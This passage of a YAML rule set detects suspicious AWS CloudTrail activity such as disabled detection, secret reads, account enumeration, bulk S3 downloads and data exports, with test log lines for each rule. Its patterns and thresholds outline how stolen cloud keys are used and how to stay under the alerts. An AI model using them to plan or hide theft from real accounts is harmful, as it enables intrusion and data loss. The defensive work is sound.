  - id: aws-detection-weakened
    version: 1
    title: AWS findings suppressed, or a security check removed
    description: >-
      A filter, trusted address list, alarm, rule or scanner was changed so that it may stop reporting. Restore it unless the change was
      planned, and review the hidden findings.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and ((service.name == guardduty.amazonaws.com and event.code in
      (CreateFilter, UpdateFilter, CreateIPSet, UpdateIPSet, DeleteIPSet, DeleteThreatIntelSet, ArchiveFindings,
      DeletePublishingDestination)) or (service.name in (guardduty.amazonaws.com, securityhub.amazonaws.com, macie2.amazonaws.com,
      detective.amazonaws.com) and event.code in (DeleteMembers, DisassociateMembers, StopMonitoringMembers, DeleteInvitations,
      DisableOrganizationAdminAccount, BatchDisableStandards, DeleteInsight, UpdateInsight, BatchUpdateFindings, CreateFindingsFilter,
      DeleteGraph)) or (service.name == inspector2.amazonaws.com and event.code == Disable) or (service.name == events.amazonaws.com and
      event.code in (DisableRule, DeleteRule)) or (event.code == UpdateDetector and labels.requestParameters contains DISABLED) or
      (event.code == PutImageScanningConfiguration and labels.requestParameters.imageScanningConfiguration.scanOnPush == false) or
      event.code in (DeleteAlarms, DisableAlarmActions, DeleteMetricFilter, DeleteConfigRule, DeleteConformancePack, DeleteAnalyzer,
      CreateArchiveRule, UpdateGuardrail, DeleteGuardrail, UpdateMacieSession, DeleteAnomalyMonitor))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"guardduty.amazonaws.com","eventName":"CreateIPSet","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"monitoring.amazonaws.com","eventName":"DeleteAlarms","userIdentity":{"userName":"alice","invokedBy":"autoscaling.amazonaws.com"}}'
        alarms: []

  - id: aws-defense-change-failed
    version: 1
    title: Failed attempt to turn off AWS logging, detection or MFA
    description: >-
      The call was refused, but the caller tried to remove a safeguard. Treat the credentials as stolen unless their owner explains the
      attempt.
    severity: medium
    attack: [T1685.002, T1685]
    where: >-
      event.dataset == aws.cloudtrail and event.outcome == failure and (event.action in (logging_disabled, mfa_removed) or event.code in
      (DeleteDetector, UpdateDetector, DisableSecurityHub, DisableMacie))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"cloudtrail.amazonaws.com","eventName":"StopLogging","userIdentity":{"userName":"alice"},"errorCode":"AccessDenied"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"cloudtrail.amazonaws.com","eventName":"StartLogging","userIdentity":{"userName":"alice"},"errorCode":"AccessDenied"}'
        alarms: []

  - id: aws-organization-changed
    version: 1
    title: AWS account taken out of the controls of its organization
    description: >-
      An account that leaves or moves, or whose policy is detached, escapes central logging and service control policies. Confirm the
      change with the owner of the organization.
    severity: medium
    attack: [T1666]
    where: >-
      event.dataset == aws.cloudtrail and service.name == organizations.amazonaws.com and event.code in (LeaveOrganization,
      RemoveAccountFromOrganization, DeleteOrganization, MoveAccount, CreateAccount, InviteAccountToOrganization, DetachPolicy,
      DeletePolicy, UpdatePolicy, DisablePolicyType, DisableAWSServiceAccess, RegisterDelegatedAdministrator)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"organizations.amazonaws.com","eventName":"LeaveOrganization","userIdentity":{"userName":"alice"},"errorCode":"AccessDenied"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iot.amazonaws.com","eventName":"DetachPolicy","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-opened-to-internet
    version: 1
    title: AWS port or database opened to the internet
    description: >-
      Any address can reach a port other than those of the web, or a database has a public address. Narrow the rule, and check the flow
      logs for connections.
    severity: medium
    attack: [T1686.001, T1133]
    # The expression matches every port but 80 and 443.
    where: >-
      event.dataset == aws.cloudtrail and ((event.code in (AuthorizeSecurityGroupIngress, ModifySecurityGroupRules,
      AuthorizeDBSecurityGroupIngress, OpenInstancePublicPorts, PutInstancePublicPorts) and labels.requestParameters like "*/0\"*" and
      (not labels.requestParameters like "*toPort*" or labels.requestParameters matches
      "(?i)\"toPort\":\"?(-1|[0-9]|[0-79][0-9]|8[1-9]|[0-35-9][0-9]{2}|4[0-35-9][0-9]|44[0-24-9]|[0-9]{4,5})[\",}]")) or (event.code in
      (CreateDBInstance, ModifyDBInstance, RestoreDBInstanceFromDBSnapshot, ModifyCluster) and labels.requestParameters.publiclyAccessible
      == true))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"AuthorizeSecurityGroupIngress","userIdentity":{"userName":"alice"},"requestParameters":{"cidrIp":"0.0.0.0/0","fromPort":22,"toPort":22}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"AuthorizeSecurityGroupIngress","userIdentity":{"userName":"alice"},"requestParameters":{"cidrIp":"0.0.0.0/0","fromPort":443,"toPort":443}}'
          - '{"eventSource":"ec2.amazonaws.com","eventName":"AuthorizeSecurityGroupIngress","userIdentity":{"userName":"alice"},"requestParameters":{"cidrIp":"0.0.0.0/0","fromPort":80,"toPort":80}}'
        alarms: []

  - id: aws-network-filter-removed
    version: 1
    title: AWS network filter removed or bypassed
    description: >-
      A network ACL, web application firewall or network firewall lets more traffic pass, or another network was connected. Compare the
      change with a request.
    severity: low
    attack: [T1686.001]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (DeleteNetworkAcl, DeleteNetworkAclEntry,
      ReplaceNetworkAclAssociation, DeleteWebACL, DisassociateWebACL, DeleteRuleGroup, DeleteFirewall, DeleteFirewallPolicy,
      DisassociateFirewallRuleGroup, AcceptVpcPeeringConnection) or (event.code in (CreateNetworkAclEntry, ReplaceNetworkAclEntry) and
      labels.requestParameters.ruleAction == allow and labels.requestParameters contains "/0"))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"wafv2.amazonaws.com","eventName":"DeleteWebACL","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"CreateNetworkAclEntry","userIdentity":{"userName":"alice"},"requestParameters":{"ruleAction":"deny","cidrBlock":"0.0.0.0/0"}}'
        alarms: []

  - id: aws-safeguard-removed
    version: 1
    title: Safeguard of AWS storage or instances turned off
    description: >-
      The block on public access, default encryption or the session tokens of the metadata service no longer apply. Turn the safeguard on
      again, and check what was exposed meanwhile.
    severity: low
    attack: [T1685, T1578.005]
    where: >-
      event.dataset == aws.cloudtrail and (event.code in (DeleteBucketPublicAccessBlock, DeleteAccountPublicAccessBlock,
      DeletePublicAccessBlock, DeleteBucketPolicy, DeleteBucketEncryption, DisableEbsEncryptionByDefault,
      DisableSnapshotBlockPublicAccess, DisableImageBlockPublicAccess) or (event.code in (PutBucketPublicAccessBlock,
      PutAccountPublicAccessBlock, PutPublicAccessBlock) and labels.requestParameters contains false) or (event.code ==
      ModifyInstanceMetadataOptions and labels.requestParameters contains optional))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketPublicAccessBlock","userIdentity":{"userName":"alice"},"requestParameters":{"BlockPublicPolicy":false}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketPublicAccessBlock","userIdentity":{"userName":"alice"},"requestParameters":{"BlockPublicPolicy":true}}'
        alarms: []

  - id: aws-capacity-extended
    version: 1
    title: AWS region enabled, or a quota raised
    description: >-
      Intruders run instances or send mail where nobody looks, and ask for higher limits. Confirm the request, and make sure that the
      region is monitored.
    severity: low
    attack: [T1535, T1578.005]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (EnableRegion, RequestServiceQuotaIncrease, PutAccountDetails,
      UpdateAccountSendingEnabled)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"account.amazonaws.com","eventName":"EnableRegion","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"account.amazonaws.com","eventName":"ListRegions","userIdentity":{"userName":"alice"}}'
        alarms: []

  # Credential access

  - id: aws-instance-password-read
    version: 1
    title: Administrator password of an AWS instance requested
    description: >-
      The caller asked for the password of a Windows instance, or for a default key. Confirm the need; many or denied requests mean that
      someone is collecting credentials.
    severity: low
    attack: [T1552, T1555]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (GetPasswordData, DownloadDefaultKeyPair, GetRelationalDatabaseMasterUserPassword)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"GetPasswordData","userIdentity":{"userName":"alice"},"errorCode":"Client.UnauthorizedOperation"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"DescribeKeyPairs","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-secret-read-by-hand
    version: 1
    title: AWS secrets read by hand, in a batch or without permission
    description: >-
      Applications read their own secrets, and people rarely need to. Confirm the need with the caller, or rotate the secrets.
    severity: low
    attack: [T1555.006]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code == BatchGetSecretValue or ((event.code ==
      GetSecretValue or (event.code in (GetParameter, GetParameters, GetParametersByPath, GetParameterHistory) and
      labels.requestParameters.withDecryption == true)) and (labels.errorCode like ("*AccessDenied*", "*Unauthorized*") or
      labels.userIdentity.type in (IAMUser, Root, FederatedUser) or user.name starts_with AWSReservedSSO_ or user_agent.original like
      ("*aws-cli/*", "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*") or labels.sessionCredentialFromConsole == true)))
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"secretsmanager.amazonaws.com","eventName":"GetSecretValue","userIdentity":{"userName":"alice"},"userAgent":"aws-cli/2.30"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"secretsmanager.amazonaws.com","eventName":"GetSecretValue","userIdentity":{"userName":"alice"},"userAgent":"aws-sdk-java/2.30"}'
        alarms: []

  - id: aws-parameters-decrypted
    version: 1
    title: Many encrypted AWS parameters read
    description: >-
      One caller decrypted twenty or more parameters of Systems Manager within minutes. Add an exception if it deploys them; otherwise
      revoke its credentials and rotate the values.
    severity: medium
    attack: [T1555.006]
    # One call can read many parameters, but KMS logs each of them.
    where: event.dataset == aws.cloudtrail and event.code == Decrypt and exists labels.requestParameters.encryptionContext.PARAMETER_ARN
    key: [user.name?]
    distinct: labels.requestParameters.encryptionContext.PARAMETER_ARN
    threshold: 20
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 20
            line: '{"eventSource":"kms.amazonaws.com","eventName":"Decrypt","userIdentity":{"userName":"alice"},"requestParameters":{"encryptionContext":{"PARAMETER_ARN":"p{n}"}}}'
        alarms: ['alice']
      - lines:
          - repeat: 20
            line: '{"eventSource":"kms.amazonaws.com","eventName":"Decrypt","userIdentity":{"userName":"alice"},"requestParameters":{"encryptionContext":{"PARAMETER_ARN":"p"}}}'
        alarms: []

  - id: aws-user-data-read
    version: 1
    title: Startup scripts of several AWS instances read
    description: >-
      User data often contains passwords and tokens. Unless the caller manages these instances, rotate the secrets in their scripts.
    severity: low
    attack: [T1552.005, T1580]
    where: >-
      event.dataset == aws.cloudtrail and event.code == DescribeInstanceAttribute and labels.requestParameters.attribute == userData and
      labels.automatic != true
    key: [user.name?]
    distinct: labels.requestParameters.instanceId
    threshold: 3
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 3
            line: '{"eventSource":"ec2.amazonaws.com","eventName":"DescribeInstanceAttribute","userIdentity":{"userName":"alice"},"requestParameters":{"attribute":"userData","instanceId":"i-{n}"}}'
        alarms: ['alice']
      - lines:
          - repeat: 3
            line: '{"eventSource":"ec2.amazonaws.com","eventName":"DescribeInstanceAttribute","userIdentity":{"userName":"alice"},"requestParameters":{"attribute":"kernel","instanceId":"i-{n}"}}'
        alarms: []

  - id: aws-roles-guessed
    version: 1
    title: Repeated failures to assume or name an AWS role
    description: >-
      Errors reveal which roles and users exist, and which of them trust the caller. Check whether an attempt succeeded, and revoke the
      credentials if no broken job explains them.
    severity: medium
    attack: [T1110, T1087.004, T1069.003]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and ((event.code == AssumeRole and labels.errorCode like
      ("*AccessDenied*", "*Unauthorized*")) or labels.errorCode starts_with MalformedPolicyDocument)
    key: [user.name?]
    threshold: 5
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 5
            line: '{"eventSource":"sts.amazonaws.com","eventName":"AssumeRole","userIdentity":{"userName":"alice"},"errorCode":"AccessDenied"}'
        alarms: ['alice']
      - lines:
          - repeat: 5
            line: '{"eventSource":"sts.amazonaws.com","eventName":"AssumeRole","userIdentity":{"userName":"alice"}}'
        alarms: []

  # Discovery

  - id: aws-account-surveyed
    version: 1
    title: AWS identities, permissions or login rules surveyed
    description: >-
      The caller exported or tested the permissions of the account, or read its password policy or its members. Audit tools do this too,
      so add an exception for yours, and ask about any other caller.
    severity: low
    attack: [T1087.004, T1069.003, T1201]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (GetAccountAuthorizationDetails,
      GenerateCredentialReport, GetCredentialReport, SimulatePrincipalPolicy, GetAccountPasswordPolicy) or (service.name in
      (iam.amazonaws.com, organizations.amazonaws.com) and event.code in (ListUsers, ListRoles, ListGroups, ListAccounts,
      GetAccountSummary, ListAttachedUserPolicies, ListUserPolicies, ListAccessKeys) and labels.userIdentity.type in (IAMUser, Root) and
      not labels.sessionCredentialFromConsole == true and not user_agent.original like ("*Mozilla/*", "*console.amazonaws.com*", "AWS
      Internal", "*Terraform/*")))
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"ListUsers","userIdentity":{"userName":"alice","type":"IAMUser"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"iam.amazonaws.com","eventName":"ListUsers","userIdentity":{"userName":"alice","type":"IAMUser"},"sessionCredentialFromConsole":"true"}'
        alarms: []

  - id: aws-services-enumerated
    version: 1
    title: Resources of many AWS services listed
    description: >-
      A script listed the resources of five or more services within minutes, as when someone maps an account. Add an exception for
      inventory tools, and ask about any other caller.
    severity: low
    attack: [T1580, T1526]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and event.code like ("List*", "Describe*") and not
      labels.sessionCredentialFromConsole == true and not user_agent.original like ("*Mozilla/*", "*console.amazonaws.com*", "AWS
      Internal", "*Terraform/*")
    key: [user.name?]
    distinct: service.name
    threshold: 5
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 5
            line: '{"eventSource":"service{n}.amazonaws.com","eventName":"ListItems","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - repeat: 5
            line: '{"eventSource":"ec2.amazonaws.com","eventName":"Describe{n}","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-many-lists-requested
    version: 1
    title: Many different lists requested from AWS
    description: >-
      A script requested ten or more kinds of lists and settings within minutes. Add an exception for inventory tools, and ask about any
      other caller.
    severity: low
    attack: [T1580, T1526]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and event.code like ("List*", "Describe*", "GetBucket*") and not
      labels.sessionCredentialFromConsole == true and not user_agent.original like ("*Mozilla/*", "*console.amazonaws.com*", "AWS
      Internal", "*Terraform/*")
    key: [user.name?]
    distinct: event.code
    threshold: 10
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: '{"eventSource":"ec2.amazonaws.com","eventName":"Describe{n}","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - repeat: 10
            line: '{"eventSource":"ec2.amazonaws.com","eventName":"Describe{n}","userIdentity":{"userName":"alice"},"sessionCredentialFromConsole":"true"}'
        alarms: []

  - id: aws-regions-enumerated
    version: 1
    title: AWS resources listed in many regions
    description: >-
      A script searched five or more regions, which suggests that it does not know the account. Add an exception for inventory tools, and
      ask about any other caller.
    severity: low
    attack: [T1580, T1535]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and event.code like ("List*", "Describe*", "Get*") and not
      labels.sessionCredentialFromConsole == true and not user_agent.original like ("*Mozilla/*", "*console.amazonaws.com*", "AWS
      Internal", "*Terraform/*")
    key: [user.name?]
    distinct: labels.awsRegion
    threshold: 5
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 5
            line: '{"eventSource":"ec2.amazonaws.com","eventName":"DescribeInstances","userIdentity":{"userName":"alice"},"awsRegion":"region-{n}"}'
        alarms: ['alice']
      - lines:
          - repeat: 5
            line: '{"eventSource":"ec2.amazonaws.com","eventName":"DescribeInstances","userIdentity":{"userName":"alice"},"awsRegion":"eu-west-1"}'
        alarms: []

  - id: aws-inventory-requested
    version: 1
    title: AWS inventory requested with a long-lived key, or denied
    description: >-
      A script asked for all users, secrets, snapshots or trails. That is often the first call with a stolen key, so check the source
      address, and add an exception for inventory tools.
    severity: low
    attack: [T1580, T1087.004]
    # ListBuckets and DescribeInstances are left out, because developers call them all day.
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (labels.errorCode like ("*AccessDenied*", "*Unauthorized*") or
      labels.userIdentity.type in (IAMUser, Root)) and event.code like (ListUsers, ListRoles, ListGroups, ListPolicies,
      ListAttachedUserPolicies, ListAccessKeys, ListSecrets, ListKeys, "ListFunctions*", ListTables, ListClusters, ListAccounts,
      DescribeSnapshots, DescribeDBInstances, DescribeParameters, DescribeTrails, ListDetectors, DescribeOrganization) and not
      labels.sessionCredentialFromConsole == true and not user_agent.original like ("*Mozilla/*", "*console.amazonaws.com*", "AWS
      Internal", "*Terraform/*")
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"secretsmanager.amazonaws.com","eventName":"ListSecrets","userIdentity":{"userName":"alice"},"errorCode":"AccessDenied"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"secretsmanager.amazonaws.com","eventName":"ListSecrets","userIdentity":{"userName":"alice","type":"AssumedRole"}}'
        alarms: []

  - id: aws-key-tried-out
    version: 1
    title: AWS key asked whose it is, and then listed resources
    description: >-
      Someone who found a key first asks for its owner and then for what it can see. Check whether the source address belongs to the
      owner.
    severity: low
    attack: [T1033, T1580, T1619]
    where: >-
      event.dataset == aws.cloudtrail and event.code like (GetCallerIdentity, "List*", "Describe*") and labels.userIdentity.type in
      (IAMUser, Root) and not labels.sessionCredentialFromConsole == true and not user_agent.original like ("*Mozilla/*",
      "*console.amazonaws.com*", "AWS Internal", "*Terraform/*")
    key: [user.name?]
    sequence:
      - where: event.code == GetCallerIdentity
      - where: event.code != GetCallerIdentity
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"sts.amazonaws.com","eventName":"GetCallerIdentity","userIdentity":{"userName":"alice","type":"IAMUser"}}'
          - '{"eventSource":"s3.amazonaws.com","eventName":"ListBuckets","userIdentity":{"userName":"alice","type":"IAMUser"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"ListBuckets","userIdentity":{"userName":"alice","type":"IAMUser"}}'
          - '{"eventSource":"ec2.amazonaws.com","eventName":"DescribeInstances","userIdentity":{"userName":"alice","type":"IAMUser"}}'
        alarms: []

  - id: aws-instance-role-explores
    version: 1
    title: Role of an EC2 instance explores the account
    description: >-
      Applications rarely list all buckets or secrets, or call IAM, but someone who took the credentials of an instance does. Check the
      source address and the instance, and revoke the sessions of the role.
    severity: medium
    attack: [T1552.005, T1580, T1078.004]
    where: >-
      event.dataset == aws.cloudtrail and user.id like "*:assumed-role/*/i-*" and event.code in (ListBuckets, ListSecrets, ListUsers,
      ListRoles, ListAttachedRolePolicies, ListRolePolicies, GetAccountAuthorizationDetails, CreateUser, CreateAccessKey)
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"ListBuckets","userIdentity":{"userName":"web","arn":"arn:aws:sts::111122223333:assumed-role/web/i-1"}}'
        alarms: ['web']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"GetObject","userIdentity":{"userName":"web","arn":"arn:aws:sts::111122223333:assumed-role/web/i-1"}}'
        alarms: []

  - id: aws-resale-value-checked
    version: 1
    title: AWS limits for mail, text messages or models checked
    description: >-
      Thieves check whether a key can send spam, run models or start large instances before they use or sell it. Confirm that its owner
      uses this service.
    severity: low
    attack: [T1526]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (GetSendQuota, GetAccountSendingEnabled,
      ListIdentities, ListEmailIdentities, GetSMSAttributes, GetSMSSandboxAccountStatus, ListFoundationModels,
      GetFoundationModelAvailability, GetModelInvocationLoggingConfiguration, GetServiceQuota, ListServiceQuotas) or (service.name ==
      ses.amazonaws.com and event.code == GetAccount)) and not labels.sessionCredentialFromConsole == true and not user_agent.original
      like ("*Mozilla/*", "*console.amazonaws.com*", "AWS Internal", "*Terraform/*")
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"ses.amazonaws.com","eventName":"GetSendQuota","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ses.amazonaws.com","eventName":"GetSendQuota","userIdentity":{"userName":"alice"},"sessionCredentialFromConsole":"true"}'
        alarms: []

  # Collection and exfiltration

  - id: aws-buckets-listed-and-read
    version: 1
    title: S3 buckets browsed, and objects downloaded
    description: >-
      The caller listed all buckets, or the contents of one by hand, and then downloaded. Check which objects it read. Downloads need data
      events in the trail.
    severity: low
    attack: [T1530, T1619]
    where: >-
      event.dataset == aws.cloudtrail and service.name == s3.amazonaws.com and labels.automatic != true and (event.code in (ListBuckets,
      GetObject) or (event.code in (ListObjects, ListObjectsV2) and (user_agent.original like ("*aws-cli/*", "*AWSPowerShell*",
      "*Mozilla/*", "*console.amazonaws.com*") or labels.sessionCredentialFromConsole == true)))
    key: [user.name?]
    sequence:
      - where: event.code != GetObject
      - where: event.code == GetObject
    window_seconds: 3600
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"ListBuckets","userIdentity":{"userName":"alice"}}'
          - '{"eventSource":"s3.amazonaws.com","eventName":"GetObject","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"GetObject","userIdentity":{"userName":"alice"}}'
          - '{"eventSource":"s3.amazonaws.com","eventName":"GetObject","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-objects-downloaded
    version: 1
    title: Many S3 objects copied by hand
    description: >-
      A person or a long-lived key downloaded or copied fifty or more objects within minutes. Confirm the purpose and the destination, and
      add an exception for backups.
    severity: medium
    attack: [T1530, T1119, T1567]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (GetObject, CopyObject) and labels.automatic != true and (labels.userIdentity.type
      in (IAMUser, Root, FederatedUser) or user.name starts_with AWSReservedSSO_ or user_agent.original like ("*aws-cli/*",
      "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*") or labels.sessionCredentialFromConsole == true) and
      labels.userIdentity.type != AWSAccount
    key: [user.name?]
    distinct: labels.requestParameters.key
    threshold: 50
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 50
            line: '{"eventSource":"s3.amazonaws.com","eventName":"GetObject","userIdentity":{"userName":"alice"},"requestParameters":{"key":"k{n}"},"eventTime":"2026-12-01T10:00:00Z","userAgent":"aws-cli/2.30"}'
        alarms: ['alice']
      - lines:
          - repeat: 50
            line: '{"eventSource":"s3.amazonaws.com","eventName":"GetObject","userIdentity":{"userName":"alice"},"requestParameters":{"key":"k"},"eventTime":"2026-12-01T10:00:00Z","userAgent":"aws-cli/2.30"}'
        alarms: []

  - id: aws-bucket-listed-anonymously
    version: 1
    title: S3 bucket explored without credentials
    description: >-
      Someone asked for the contents or permissions of a bucket without signing the request. If it succeeded, block public access and
      check what was downloaded.
    severity: low
    attack: [T1619, T1530]
    # The key is the bucket, because scanners come from many addresses.
    where: >-
      event.dataset == aws.cloudtrail and event.code in (ListObjects, ListObjectsV2, ListObjectVersions, HeadBucket, GetBucketAcl,
      GetBucketPolicy) and labels.userIdentity.accountId like (anonymous, ANONYMOUS_PRINCIPAL)
    key: [labels.requestParameters.bucketName?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"ListObjects","userIdentity":{"accountId":"anonymous"},"sourceIPAddress":"203.0.113.9","requestParameters":{"bucketName":"files"}}'
        alarms: ['files']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"GetObject","userIdentity":{"accountId":"anonymous"},"sourceIPAddress":"203.0.113.9"}'
        alarms: []

  - id: aws-database-read-by-hand
    version: 1
    title: AWS table or repository read by hand
    description: >-
      A person or a long-lived key scanned a table, ran a query through the API or downloaded code. Confirm the need, and check how much
      was read.
    severity: low
    attack: [T1213.006, T1213.003]
    where: >-
      event.dataset == aws.cloudtrail and service.name in (dynamodb.amazonaws.com, rdsdata.amazonaws.com, rds-data.amazonaws.com,
      redshift-data.amazonaws.com, codecommit.amazonaws.com) and event.code in (Scan, ExecuteStatement, BatchExecuteStatement, GetFolder)
      and (labels.userIdentity.type in (IAMUser, Root, FederatedUser) or user.name starts_with AWSReservedSSO_ or user_agent.original like
      ("*aws-cli/*", "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*") or labels.sessionCredentialFromConsole == true)
    key: [user.name?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"eventSource":"dynamodb.amazonaws.com","eventName":"Scan","userIdentity":{"userName":"alice"},"userAgent":"aws-cli/2.30"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"dynamodb.amazonaws.com","eventName":"Scan","userIdentity":{"userName":"alice","type":"AssumedRole"}}'
        alarms: []

  - id: aws-data-exported
    version: 1
    title: AWS disk, database or bucket exported or replicated
    description: >-
      An export or replication copies all data, possibly to another account. Check the destination, and cancel the task if it is not
      yours.
    severity: medium
    attack: [T1537, T1530]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (CreateInstanceExportTask, ExportImage,
      CreateStoreImageTask, StartExportTask, ExportTableToPointInTime, PutBucketReplication, PutReplicationConfiguration, StartCopyJob,
      CreateReplicationTask) or (service.name in (datasync.amazonaws.com, s3.amazonaws.com) and event.code in (CreateTask, CreateJob)))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"PutBucketReplication","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"s3.amazonaws.com","eventName":"GetBucketReplication","userIdentity":{"userName":"alice"}}'
        alarms: []

  - id: aws-disk-copied
    version: 1
    title: AWS disk or database copied by hand
    description: >-
      A snapshot, or a disk restored from one, gives access to all data without a login on the machine. Check where the copy is attached
      or shared.
    severity: low
    attack: [T1578.001, T1005]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (CreateSnapshot, CreateSnapshots, CopySnapshot,
      CreateImage, CopyImage, CreateDBSnapshot, CreateDBClusterSnapshot, CopyDBSnapshot, RestoreDBInstanceFromDBSnapshot,
      RestoreDBClusterFromSnapshot, ListSnapshotBlocks, GetSnapshotBlock) or (event.code == CreateVolume and exists
      labels.requestParameters.snapshotId)) and (labels.userIdentity.type in (IAMUser, Root, FederatedUser) or user.name starts_with
      AWSReservedSSO_ or user_agent.original like ("*aws-cli/*", "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*") or
      labels.sessionCredentialFromConsole == true)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"CreateSnapshot","userIdentity":{"userName":"alice"},"userAgent":"aws-cli/2.30"}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"CreateSnapshot","userIdentity":{"userName":"alice","invokedBy":"backup.amazonaws.com"}}'
        alarms: []

  - id: aws-traffic-mirrored
    version: 1
    title: AWS network traffic mirrored
    description: >-
      The target receives a copy of all packets of an interface. Check that it is your own sensor.
    severity: medium
    attack: [T1040, T1020.001]
    where: >-
      event.dataset == aws.cloudtrail and event.code in (CreateTrafficMirrorSession, CreateTrafficMirrorTarget,
      ModifyTrafficMirrorSession)
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"CreateTrafficMirrorSession","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
          - '{"eventSource":"ec2.amazonaws.com","eventName":"DescribeTrafficMirrorSessions","userIdentity":{"userName":"alice"}}'
        alarms: []

  # Impact

  - id: aws-data-store-deleted
    version: 1
    title: AWS bucket, objects, database or file system deleted
    description: >-
      Its data is lost unless a backup exists. Confirm the deletion, and revoke the credentials at once if it was not planned.
    severity: low
    attack: [T1485]
    where: >-
      event.dataset == aws.cloudtrail and labels.automatic != true and (event.code in (DeleteBucket, DeleteDBInstance, DeleteDBCluster,
      DeleteGlobalCluster, DeleteTable, DeleteFileSystem, DeleteCluster, DeleteRepository, DeleteKnowledgeBase, DeleteSecret) or
      (event.code in (DeleteVolume, DeleteObjects) and (labels.userIdentity.type in (IAMUser, Root, FederatedUser) or user.name
      starts_with AWSReservedSSO_ or user_agent.original like ("*aws-cli/*", "*AWSPowerShell*", "*Mozilla/*", "*console.amazonaws.com*")
      or labels.sessionCredentialFromConsole == true)))
    key: [user.name?]
    examples:
      - lines:
          - '{"eventSource":"rds.amazonaws.com","eventName":"DeleteDBInstance","userIdentity":{"userName":"alice"}}'
        alarms: ['alice']
      - lines:
